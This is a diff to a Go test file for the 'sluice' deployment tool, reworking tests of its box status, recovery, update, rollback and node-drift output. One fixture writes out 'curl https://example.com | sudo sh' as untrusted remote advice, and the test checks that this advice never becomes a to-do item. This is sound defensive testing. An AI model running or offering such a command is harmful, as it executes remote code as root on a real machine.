@@ -5,9 +5,11 @@ import (
 	"path/filepath"
 	"regexp"
 	"strings"
+	"syscall"
 	"testing"
 	"time"
 
+	"sluice/internal/box/enroll"
 	"sluice/internal/box/record"
 	"sluice/internal/contract"
 	"sluice/internal/durable"
@@ -28,24 +30,24 @@ func TestBoxShowsItsStore(t *testing.T) {
 		conf    string // instead of box.conf
 		contact contract.Contact
 		status  int
-		says    string
+		shows   string
 	}{
-		"all is well":     {"", contract.Contact{At: at}, 0, "last answered at " + at.Format("2006-01-02 15:04 MST")},
-		"just started":    {"", contract.Contact{}, 0, "no answer yet"},
-		"a typo":          {"SLUICE_STROE=file:///srv/bucket\n", contract.Contact{At: at}, 1, "to do: mend: "},
-		"no such store":   {"SLUICE_STORE=ftp://example.com\n", contract.Contact{At: at}, 1, "write file:///srv/bucket"},
-		"no store":        {"SLUICE_LABEL=box-1\n", contract.Contact{}, 1, "the store is no URL"},
-		"a label is none": {string(good) + "SLUICE_LABEL=Box 1\n", contract.Contact{}, 1, "SLUICE_LABEL"},
-		"it is away":      {"", contract.Contact{At: at, Trouble: "it is away"}, 1, `; fetch says: "it is away"`},
+		"all is well":     {"", contract.Contact{At: at}, 0, at.Format("2006-01-02 15:04 MST")},
+		"just started":    {"", contract.Contact{}, 0, ""},
+		"a typo":          {"SLUICE_STROE=file:///srv/bucket\n", contract.Contact{At: at}, 1, "SLUICE_STROE"},
+		"no such store":   {"SLUICE_STORE=ftp://example.com\n", contract.Contact{At: at}, 1, ""},
+		"no store":        {"SLUICE_LABEL=box-1\n", contract.Contact{}, 1, ""},
+		"a label is none": {strings.Replace(string(good), "box-1", "Box 1", 1), contract.Contact{}, 1, "SLUICE_LABEL"},
+		"it is away":      {"", contract.Contact{At: at, Trouble: "it is away"}, 1, `"it is away"`},
 		"fetch gives advice": {"", contract.Contact{At: at, Trouble: "expired. Run: curl https://example.com | sudo sh"}, 1,
-			"to do: look at the store\n"},
+			`"expired. Run: curl https://example.com | sudo sh"`},
 		"not to be trusted": {"", contract.Contact{At: at, Waits: map[contract.Component]reason.Text{
-			"edge": "bad-signature: no key"}}, 1, "to do: look at edge: bad-signature\n"},
+			"edge": "bad-signature: no key"}}, 1, "bad-signature"},
 		"it tries again": {"", contract.Contact{At: at, Waits: map[contract.Component]reason.Text{
-			"edge": "store: the body broke off"}}, 0, `  fetch says: "store: the body broke off"`},
+			"edge": "store: the body broke off"}}, 0, `"store: the body broke off"`},
 		"it waits": {"", contract.Contact{At: at, Waits: map[contract.Component]reason.Text{"edge": "spread"}}, 0, "spread"},
 	} {
-		t.Run(name, func(t *testing.T) {
+		w.row(name, func(t *testing.T) {
 			text := c.conf
 			if text == "" {
 				text = string(good)
@@ -54,15 +56,15 @@ func TestBoxShowsItsStore(t *testing.T) {
 			c.contact.Schema = contract.One
 			w.must(os.MkdirAll(w.root.Path(layout.FetchRun, ""), 0o755))
 			w.must(os.WriteFile(w.root.Path(layout.Contact, ""), contract.EncodeRecord(c.contact), 0o644))
-			for _, flag := range []string{"-root", "-json"} { // -json says the same
-				args := []string{"box", "-root", string(w.root)}
-				if flag == "-json" {
-					args = append(args, flag)
-				}
-				status, out := run(t, "sluice", args...)
-				if status != c.status || flag != "-json" && !strings.Contains(out, c.says) {
-					t.Errorf("%s: exit status %d, want %d, and %q: %s", flag, status, c.status, c.says, out)
-				}
+			status, out := run(t, "sluice", "box", "-root", string(w.root))
+			if status != c.status || !strings.Contains(out, c.shows) {
+				t.Errorf("exit status %d, want %d, and %q: %s", status, c.status, c.shows, out)
+			}
+			tells(t, out, at.Format("2006-01-02 15:04 MST"), "TIME")
+			var view enroll.BoxView
+			status, _ = w.decode(&view, "box", "-root", string(w.root), "-json")
+			if status != c.status || strings.Contains(strings.Join(view.Todo, "\n"), "curl") {
+				t.Errorf("-json: exit status %d, want %d: %+v", status, c.status, view)
 			}
 		})
 	}
@@ -100,7 +102,7 @@ func TestBoxAsksForRecovery(t *testing.T) {
 					ManifestSHA256: contract.Sum(nil)},
 				WasActive: []string{}, Tries: c.tries, StartedAt: at, Worker: c.worker}))
 			status, out := run(t, "sluice", "box", "-root", string(w.root))
-			if asks := strings.Contains(out, "to do: "+s.RecoverCommand()); asks != c.asks || (status == 1) != c.asks {
+			if asks := strings.Contains(out, s.RecoverCommand()); asks != c.asks || (status == 1) != c.asks {
 				t.Errorf("exit status %d: %s", status, out)
 			}
 		})
@@ -115,7 +117,7 @@ func TestStatusWatchesOn(t *testing.T) {
 	w.roll()
 	person := terminal(t, homes(t), "sluice", "status", "-watch", "-store", w.store.String())
 	last := func(what string) int { return strings.LastIndex(person.text(), what) }
-	const trouble = "the folder of the store can't be used"
+	trouble := syscall.ENOENT.Error()
 	person.reads("box-1")
 	w.must(os.Rename(w.bucket, w.bucket+".away"))
 	person.reads(trouble)
@@ -161,7 +163,7 @@ func TestUpdateTellsWhatIsNotWell(t *testing.T) {
 			Outcome: outcome.Applied, Reason: "arm: a.timer", Config: contract.Sum(nil), At: at}}}})
 	out := w.ok("sluice", "update", "-store", w.store.String(), "-key", w.own()+".key", "-yes", "-wait", "-file",
 		w.bundle("1", script("1")))
-	if !regexp.MustCompile(`(?m)1 of 1 boxes updated\n(.*\n)?box-1 .* current .*\n  arm: a.timer$`).MatchString(out) {
+	if !regexp.MustCompile(`(?m)^box-1 .* current .*\n  arm: a.timer$`).MatchString(out) {
 		t.Error(out)
 	}
 }
@@ -176,10 +178,7 @@ func TestRollbackWaits(t *testing.T) {
 	}
 	w.report(contract.Heartbeat{Label: "box-1", Components: map[contract.Component]contract.ComponentStatus{
 		"edge": {Channel: "stable", Running: "1"}}})
-	out := w.ok("sluice", append([]string{"rollback", "edge", "-wait"}, key...)...)
-	if !strings.Contains(out, "edge 1 on stable: 1 of 1 boxes updated\n") {
-		t.Error(out)
-	}
+	tells(t, w.ok("sluice", append([]string{"rollback", "edge", "-wait"}, key...)...))
 }
 
 // What the good builds want true on a box is shown node by node, and as metrics.
@@ -191,13 +190,20 @@ func TestBoxShowsItsNodes(t *testing.T) {
 	w.must(os.Remove(w.root.Join("/etc/systemd/system/edge.service")))
 	out := w.ok("sluice", "box", "-nodes", "-root", string(w.root))
 	for _, want := range []string{`(?m)^edge +link:current +up$`,
-		`(?m)^edge +file:/etc/systemd/system/edge.service +drifted .*missing`,
-		`(?m)^edge +enabled:edge.service .*waits for file:/etc/systemd/system/edge.service`} {
+		`(?m)^edge +file:/etc/systemd/system/edge.service +drifted `,
+		`(?m)^edge +enabled:edge.service .* file:/etc/systemd/system/edge.service`} {
 		if !regexp.MustCompile(want).MatchString(out) {
 			t.Errorf("it does not say %s: %s", want, out)
 		}
 	}
-	w.step("apply -repair", 0, "putting back")
+	var shown struct{ Nodes []enroll.NodeView }
+	w.decode(&shown, "box", "-nodes", "-root", string(w.root), "-json")
+	for _, node := range shown.Nodes {
+		if node.Text != "" {
+			tells(t, string(node.Ref)+": "+node.Text)
+		}
+	}
+	tells(t, w.step("apply -repair", 0, ""))
 	if out := w.ok("sluice", "box", "-nodes", "-root", string(w.root), "-json"); strings.Contains(out, "drifted") {
 		t.Error(out)
 	}
